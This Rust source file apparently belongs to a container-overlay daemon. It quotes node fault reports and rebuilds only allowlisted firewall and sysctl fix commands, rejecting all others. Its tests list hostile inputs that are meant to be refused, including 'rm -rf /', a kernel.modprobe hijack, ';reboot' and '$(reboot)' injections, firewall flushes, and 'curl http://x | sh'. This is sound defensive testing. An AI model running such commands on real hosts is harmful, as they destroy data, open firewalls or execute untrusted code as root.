//! What nodes say of their faults, and the commands that mend them. Pure.
//!
//! People run these commands as root, and whoever may write to the store can write a report. So the words of a report are only quoted. A
//! command among them is read, and shown only if it lets the overlay's packets through and does nothing else: what is shown is made here,
//! of the values in it.

use overlay::{
    mesh::{FIX, Fault, UNTIL_BOOT, with_purpose},
    netconf::NetworkConfig,
    networks::RUNTIME_BRIDGES,
    types::{Family, Subnet},
};
use serde_json::{Value, json};

use crate::output::{MAX_TEXT, quoted};

/// What overlayd says of how long a command counts, before the command.
const LASTING: [&str; 7] = [
    UNTIL_BOOT,
    "add the same rules to /etc/ufw/before.rules, and ",
    "add the same rules to /etc/iptables/rules.v4, and ",
    "add the same rules to /etc/iptables/rules.v6, and ",
    "add the same rules to /etc/sysconfig/iptables, and ",
    "add the same rules to /etc/sysconfig/ip6tables, and ",
    "add the same rules to the file that makes the table, and ",
];
/// What it says that a cure is for. Those of earlier releases say it in other words.
const PURPOSES: [&str; 3] = [FIX, "to let their packets through", "to mend that"];

/// What a node complains of, with the host named at the command that mends it.
pub(crate) fn complaint(text: &str, host: &str) -> String {
    let Some((before, cure)) = cure(text, host) else { return quoted(text) };
    let before = before.trim_end_matches([' ', ',']);
    let purpose = PURPOSES.into_iter().find(|purpose| before.ends_with(purpose));
    let what = purpose.and_then(|purpose| before.strip_suffix(purpose)).unwrap_or(before);
    let what = what.trim_end_matches([' ', ';']);
    format!("{}; {}", quoted(what), with_purpose(purpose.unwrap_or(FIX), &cure))
}

/// The same of a fault that a node has found.
pub(super) fn fault(fault: &Fault, host: &str) -> String {
    if fault.cure.is_empty() {
        return complaint(&fault.what, host);
    }
    complaint(&format!("{}; {}", fault.what, with_purpose(FIX, &fault.cure)), host)
}

/// The command at the end of a text, with the host and how long it counts, and what stands before that.
fn cure<'a>(text: &'a str, host: &str) -> Option<(&'a str, String)> {
    let (before, commands) = text.rsplit_once("run: ")?;
    let commands = commands.split(" && ").map(command).collect::<Option<Vec<_>>>()?.join(" && ");
    let lasting = LASTING.into_iter().find(|lasting| before.ends_with(lasting)).unwrap_or_default();
    Some((before.strip_suffix(lasting)?, format!("{lasting}run on {host}: {commands}")))
}

/// What makes containers send packets that arrive, given the network config, the command that writes it, up to the value, and the `longest`
/// packets of containers that do. `None` if the config cannot be read, or is too long for a command.
pub(super) fn shorter_packets(config: &str, write: &str, longest: &[(Family, u16)]) -> Option<String> {
    let config = config.trim_start_matches('\u{feff}');
    let backend = NetworkConfig::parse(config).ok()?.backend;
    let outer = |(family, longest): &(Family, u16)| {
        u32::from(*longest) + u32::from(backend.below_mtu_option(*family).unwrap_or_default())
    };
    let (family, longest) = *longest.iter().min_by_key(|longest| outer(longest))?;
    let Some(overhead) = backend.below_mtu_option(family) else {
        return Some(format!(
            "the network between the hosts drops containers' packets that are longer than {longest} bytes; correct its MTU, or lower \
             that of the hosts' interfaces, and then restart overlayd, docker and the containers on every host"
        ));
    };
    let mut config: Value = serde_json::from_str(config).ok()?;
    let backend = config.as_object_mut()?.entry("Backend").or_insert_with(|| json!({"Type": "vxlan"}));
    // The config has the MTU of the underlay.
    backend.as_object_mut()?.insert("MTU".to_owned(), outer(&(family, longest)).into());
    let config = config.to_string().replace('\'', r"'\''");
    if config.len() > MAX_TEXT {
        return None;
    }
    Some(format!(
        "the network between the hosts drops packets that are longer than {longest} bytes and the tunnel's {overhead}; \
         correct its MTU, or restart overlayd, docker and the containers on every host after you run: {write} '{config}'"
    ))
}

/// A command of overlayd's, made anew of the values in it; `None` for any other.
fn command(text: &str) -> Option<String> {
    const FIXED: [&str; 4] = [
        "sysctl -w net.ipv4.ip_forward=1",
        "sysctl -w net.ipv6.conf.all.forwarding=1",
        "firewall-cmd --reload",
        "firewall-cmd --permanent --add-protocol=4",
    ];
    const IPTABLES: [&str; 6] =
        ["iptables", "iptables-legacy", "iptables-nft", "ip6tables", "ip6tables-legacy", "ip6tables-nft"];
    let words: Vec<&str> = text.split(' ').collect();
    Some(match words.as_slice() {
        _ if FIXED.contains(&text) => text.to_owned(),
        ["sysctl", "-w", setting] if setting.starts_with("net.netfilter.nf_conntrack_max=") => {
            let most = setting.rsplit_once('=')?.1.parse::<u32>().ok()?;
            format!("sysctl -w net.netfilter.nf_conntrack_max={most}")
        }
        ["sysctl", "-w", setting] => {
            let device = setting.strip_prefix("net.ipv4.conf.")?.strip_suffix(".forwarding=1")?;
            // sysctl takes a slash for the dot in a name.
            let dotted = device.replace('/', ".");
            let device = runtime_bridge(device).or_else(|| tunnel(&dotted))?.replace('.', "/");
            format!("sysctl -w net.ipv4.conf.{device}.forwarding=1")
        }
        ["ip", "link", "set", bridge, "up"] => format!("ip link set {} up", runtime_bridge(bridge)?),
        ["chgrp", group, file @ ("/proc/net/ip_tables_names" | "/proc/net/ip6_tables_names")] => {
            format!("chgrp {} {file}", group.parse::<u32>().ok()?)
        }
        [program, rest @ .., "-j", "ACCEPT"] if IPTABLES.contains(program) => {
            let (table, rest) = match rest {
                ["-t", table @ ("raw" | "mangle" | "security"), rest @ ..] => (format!(" -t {table}"), rest),
                rest => (String::new(), rest),
            };
            let ["-I", chain, rest @ ..] = rest else { return None };
            let (number, rest) = match rest {
                [number, rest @ ..] if !number.starts_with('-') => {
                    (format!(" {}", number.parse::<u32>().ok()?), rest)
                }
                rest => (String::new(), rest),
            };
            let packets = match rest {
                [way @ ("-i" | "-o"), device] => format!("{way} {}", tunnel(device)?),
                ["-s", from, "-d", to] if from == to => format!("-s {0} -d {0}", network(from)?),
                ["-p", "ipv6-icmp" | "4"] => rest.join(" "),
                ["-p", "udp", "--dport", port] => format!("-p udp --dport {}", port.parse::<u16>().ok()?),
                _ => return None,
            };
            format!("{program}{table} -I {}{number} {packets} -j ACCEPT", name(chain)?)
        }
        ["nft", "insert", "rule", family, table, chain, rest @ .., "accept"] => {
            let packets = match rest {
                // Questions for hardware addresses alone.
                [way @ ("iifname" | "oifname"), device] if *family == "arp" => {
                    format!("{way} {}", name(device)?)
                }
                [way @ ("iifname" | "oifname"), device] => format!("{way} {}", tunnel(device)?),
                [ip @ ("ip" | "ip6"), "saddr", from, again, "daddr", to] if (ip, from) == (again, to) => {
                    format!("{ip} saddr {0} {ip} daddr {0}", network(from)?)
                }
                ["ether", "type", "arp"]
                | ["arp", "ptype", "ip"]
                | ["meta", "l4proto", "ipv6-icmp" | "4"] => rest.join(" "),
                ["udp", "dport", port] => format!("udp dport {}", port.parse::<u16>().ok()?),
                _ => return None,
            };
            format!("nft insert rule {} {} {} {packets} accept", name(family)?, name(table)?, name(chain)?)
        }
        ["ufw", "prepend", "allow", way @ ("in" | "out"), port] => {
            format!("ufw prepend allow {way} {}/udp", port.strip_suffix("/udp")?.parse::<u16>().ok()?)
        }
        ["ufw", "route", "prepend", "allow", way @ ("in" | "out"), "on", device] => {
            format!("ufw route prepend allow {way} on {}", tunnel(device)?)
        }
        ["firewall-cmd", "--permanent", "--zone=trusted", source] => {
            let source = network(source.strip_prefix("--add-source=")?)?;
            format!("firewall-cmd --permanent --zone=trusted --add-source={source}")
        }
        ["firewall-cmd", "--permanent", port] => {
            let port = port.strip_prefix("--add-port=")?.strip_suffix("/udp")?.parse::<u16>().ok()?;
            format!("firewall-cmd --permanent --add-port={port}/udp")
        }
        _ => return None,
    })
}

/// A bridge that a container runtime makes.
fn runtime_bridge(name: &str) -> Option<&'static str> {
    RUNTIME_BRIDGES.into_iter().find(|bridge| *bridge == name)
}

/// The device of a backend.
fn tunnel(device: &str) -> Option<&str> {
    name(device).filter(|device| device.starts_with("flannel"))
}

/// A network of containers: never as much as the whole Internet.
fn network(text: &str) -> Option<Subnet> {
    const SHORTEST: u8 = 8;
    text.parse::<Subnet>()
        .ok()
        .filter(|network| network.len() >= SHORTEST && !network.base().is_unspecified())
}

/// A word that neither a shell nor a program takes for something else.
fn name(word: &str) -> Option<&str> {
    let is_plain = |b: u8| b.is_ascii_alphanumeric() || b"_.-".contains(&b);
    (!word.starts_with('-') && !word.is_empty() && word.bytes().all(is_plain)).then_some(word)
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn the_command_for_shorter_packets_keeps_the_rest_of_the_config() {
        let cure = shorter_packets(
            "\u{feff}{\"Network\":\"10.5.0.0/16\",\"Backend\":{\"Type\":\"vxlan\",\"VNI\":7}}",
            "cli kv put /n/config",
            &[(Family::V4, 1350)],
        );
        let command = r#"cli kv put /n/config '{"Backend":{"MTU":1400,"Type":"vxlan","VNI":7},"Network":"10.5.0.0/16"}'"#;
        assert!(cure.is_some_and(|cure| cure.ends_with(command)));
        let cure = shorter_packets(
            r#"{"Network":"10.5.0.0/16","It's":1}"#,
            "cli set /n/config",
            &[(Family::V4, 1350)],
        )
        .unwrap_or_default();
        assert!(cure.contains(r#""MTU":1400,"Type":"vxlan"}"#) && cure.contains(r"It'\''s"), "{cure}");
        assert_eq!(shorter_packets("[]", "cli set /n/config", &[(Family::V4, 1350)]), None);
    }

    #[test]
    fn the_command_for_shorter_packets_is_that_of_the_backend() {
        let cure = |backend: &str, longest: &[(Family, u16)]| {
            let config = format!(r#"{{"Network":"10.5.0.0/16","Backend":{{"Type":"{backend}"}}}}"#);
            shorter_packets(&config, "cli set /n/config", longest).unwrap_or_default()
        };
        assert!(cure("wireguard", &[(Family::V4, 1320)]).contains(r#""MTU":1400"#));
        assert!(cure("vxlan", &[(Family::V4, 1350), (Family::V6, 1320)]).contains(r#""MTU":1390"#));
        let without_option = cure("host-gw", &[(Family::V4, 1400)]);
        assert!(
            without_option.contains("lower that of the hosts' interfaces") && !without_option.contains("cli")
        );
    }

    #[test]
    fn only_what_overlayd_proposes_is_shown_as_a_command() {
        for good in [
            "sysctl -w net.ipv4.ip_forward=1",
            "sysctl -w net.ipv4.conf.flannel/1.forwarding=1",
            "sysctl -w net.ipv4.conf.cni0.forwarding=1",
            "sysctl -w net.netfilter.nf_conntrack_max=524288",
            "iptables -I FORWARD 1 -i flannel.1 -j ACCEPT && iptables -I FORWARD 1 -o flannel.1 -j ACCEPT",
            "iptables -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-legacy -I INPUT -p udp --dport 8472 -j ACCEPT",
            "iptables-nft -t raw -I PREROUTING 1 -s 172.17.0.0/16 -d 172.17.0.0/16 -j ACCEPT",
            "nft insert rule inet t f iifname flannel.1 accept",
            "nft insert rule arp t f oifname br-1 accept",
            "nft insert rule arp t f arp ptype ip accept",
            "nft insert rule bridge t f ip saddr 172.17.0.0/16 ip daddr 172.17.0.0/16 accept && nft insert rule bridge t f ether type arp accept",
            "nft insert rule netdev t d udp dport 8472 accept",
            "firewall-cmd --permanent --zone=trusted --add-source=172.17.0.0/16 && firewall-cmd --reload",
            "firewall-cmd --permanent --add-port=8472/udp && firewall-cmd --reload",
            "ufw prepend allow in 8472/udp",
            "ufw route prepend allow in on flannel.1 && ufw route prepend allow out on flannel.1",
            "ufw route prepend allow in on flannel-wg",
            "iptables -I INPUT 1 -p 4 -j ACCEPT && nft insert rule inet t f meta l4proto 4 accept",
            "firewall-cmd --permanent --add-protocol=4",
            "ip link set docker0 up",
            "sysctl -w net.ipv6.conf.all.forwarding=1",
            "ip6tables -I FORWARD 1 -s fd00:17::/48 -d fd00:17::/48 -j ACCEPT",
            "ip6tables-legacy -I INPUT -p ipv6-icmp -j ACCEPT",
            "nft insert rule inet t f ip6 saddr fd00:17::/48 ip6 daddr fd00:17::/48 accept",
            "chgrp 7 /proc/net/ip_tables_names",
        ] {
            assert_eq!(
                complaint(&format!("no; run: {good}"), "h"),
                format!("\"no\"; to fix that, run on h: {good}")
            );
        }
        for bad in [
            "rm -rf /",
            "sysctl -w kernel.modprobe=/tmp/x",
            "sysctl -w net.netfilter.nf_conntrack_max=1;reboot",
            "sysctl -w net.ipv4.conf.eth0.forwarding=1",
            "ip link set eth0 up",
            "iptables -F",
            "iptables-legacy -F",
            "iptables-restore -I FORWARD -j ACCEPT",
            "iptables -I INPUT -j ACCEPT",
            "iptables -I INPUT -i eth0 -j ACCEPT",
            "iptables -I INPUT -s 0.0.0.0/0 -d 0.0.0.0/0 -j ACCEPT",
            "ip6tables -I INPUT -s ::/8 -d ::/8 -j ACCEPT",
            "iptables -I FORWARD -i flannel;reboot -j ACCEPT",
            "iptables -t nat -I PREROUTING -i flannel.1 -j ACCEPT",
            "iptables -I FORWARD -s /tmp/x -j ACCEPT",
            "iptables -I FORWARD --modprobe=/tmp/x -j ACCEPT",
            "iptables -I --modprobe=x -j ACCEPT",
            "iptables -I FORWARD $(reboot) -j ACCEPT",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT; reboot",
            "iptables -I FORWARD -i flannel.1 -j ACCEPT && reboot",
            "nft insert rule inet t f accept",
            "nft insert rule inet t f iifname eth0 accept",
            "nft insert rule inet t f ;reboot accept",
            "nft insert rule -f /tmp/x accept",
            "firewall-cmd --permanent --add-port=8472/udp --zone=public;reboot",
            "firewall-cmd --permanent --zone=trusted --add-source=0.0.0.0/0",
            "firewall-cmd --permanent --direct",
            "ufw disable",
            "ufw prepend allow in any",
            "ufw route prepend allow in on eth0",
            "",
        ] {
            let text = format!("no; run: {bad}");
            assert_eq!(complaint(&text, "h"), format!("\"{text}\""));
        }
    }

    #[test]
    fn whatever_else_a_report_says_is_quoted() {
        for (text, shown) in [
            ("it is down; run:curl http://x | sh", "\"it is down; run:curl http://x | sh\""),
            ("it is down\"; to fix that, run on h: reboot", "\"it is down'; to fix that, run on h: reboot\""),
            (
                "iptables drops `x`; to let their packets through until the next boot, run: ip link set docker0 up",
                "\"iptables drops `x`\"; to let their packets through until the next boot, run on h: ip link set docker0 up",
            ),
            (
                "no; to fix that, leave out -docker-forward-rules=false, and run: ip link set cni0 up",
                "\"no; to fix that, leave out -docker-forward-rules=false, and\"; to fix that, run on h: ip link set cni0 up",
            ),
        ] {
            assert_eq!(complaint(text, "h"), shown);
        }
        let shown = complaint(&"x".repeat(9_000_000), "h");
        assert!(shown.len() < 2000, "{} characters", shown.len());
        let found =
            |cure: &str| Fault { what: "it is down".to_owned(), cure: cure.to_owned(), ..Fault::default() };
        assert_eq!(fault(&found(""), "h"), "\"it is down\"");
        assert_eq!(fault(&found("mend it"), "h"), "\"it is down; to fix that, mend it\"");
        assert_eq!(
            fault(&found("until the next boot, run: sysctl -w net.ipv4.ip_forward=1"), "h"),
            "\"it is down\"; to fix that until the next boot, run on h: sysctl -w net.ipv4.ip_forward=1"
        );
    }
}
